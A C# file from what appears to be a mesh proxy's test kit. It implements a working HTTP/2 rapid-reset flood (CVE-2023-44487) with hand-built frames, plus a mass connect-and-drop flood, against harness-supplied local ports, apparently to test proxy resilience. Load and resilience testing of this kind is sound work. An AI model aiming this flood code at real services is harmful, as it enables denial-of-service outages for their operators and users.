using System.Buffers.Binary;
using System.Net.Sockets;
using System.Text;

namespace Konsul.Mesh.TestKit.Neighbors;

/// <summary>
/// Clients that cancel every call a moment after they make it, so that the proxies have already passed it on, and that reconnect when they
/// are cut off. They read nothing.
/// </summary>
internal sealed class NeighborFloods(NeighborPorts ports, int seed, CancellationToken cancel)
{
    private const int Batches = 60;
    private const int BatchSize = 100;
    private const byte HeadersType = 1;
    private const byte ResetType = 3;
    private const byte SettingsType = 4;
    private const byte EndStreamAndHeaders = 5;
    private static readonly byte[] Preface = [.. "PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"u8, .. Frame(SettingsType, 0, 0, [])];
    private static readonly byte[] Http1Watch = Encoding.ASCII.GetBytes($"GET {NeighborApp.Watch} HTTP/1.1\r\nHost: app\r\n\r\n");

    /// <summary>GET, http, the path and the authority, in HPACK (RFC 7541).</summary>
    private static readonly byte[] Http2Watch =
        [0x82, 0x86, 0x04, (byte)NeighborApp.Watch.Length, .. Encoding.ASCII.GetBytes(NeighborApp.Watch), 0x01, 3, .. "app"u8];

    private readonly Random _random = new(seed);

    public async Task RunAsync()
    {
        await ResetStreamsAsync(ports.Grpc);
        await ResetStreamsAsync(ports.Http);
        await ResetConnectionsAsync(ports.Http);
        await ResetConnectionsAsync(ports.Tcp);
    }

    private static byte[] Frame(byte type, byte flags, int stream, byte[] payload)
    {
        byte[] frame = [0, 0, (byte)payload.Length, type, flags, 0, 0, 0, 0, .. payload];
        BinaryPrimitives.WriteInt32BigEndian(frame.AsSpan(5), stream);
        return frame;
    }

    /// <summary>HTTP/2 rapid reset (CVE-2023-44487).</summary>
    private async Task ResetStreamsAsync(int port)
    {
        for (var batch = 0; batch < Batches;)
        {
            await using var connection = await NeighborPorts.ConnectAsync(port, cancel);
            try
            {
                await connection.WriteAsync(Preface, cancel);
                while (batch++ < Batches)
                {
                    var streams = Enumerable.Range(batch * BatchSize, BatchSize).Select(n => (2 * n) + 1).ToList();
                    await SendAsync(connection, streams.Select(id => Frame(HeadersType, EndStreamAndHeaders, id, Http2Watch)));
                    await PauseAsync();
                    await SendAsync(connection, streams.Select(id => Frame(ResetType, 0, id, [0, 0, 0, 8])));
                }
            }
            catch (IOException)
            {
                // Cut off.
            }
        }
    }

    private async Task ResetConnectionsAsync(int port)
    {
        for (var batch = 0; batch < Batches / 3; batch++)
        {
            var connections = await Task.WhenAll(Enumerable.Range(0, BatchSize).Select(_ => NeighborPorts.ConnectAsync(port, cancel)));
            foreach (var connection in connections)
            {
                await connection.WriteAsync(Http1Watch, cancel);
            }

            await PauseAsync();
            Array.ForEach(connections, connection => connection.Dispose());
        }
    }

    private ValueTask SendAsync(NetworkStream connection, IEnumerable<byte[]> frames) =>
        connection.WriteAsync(frames.SelectMany(frame => frame).ToArray(), cancel);

    private Task PauseAsync() => Task.Delay(_random.Next(5, 40), cancel);
}
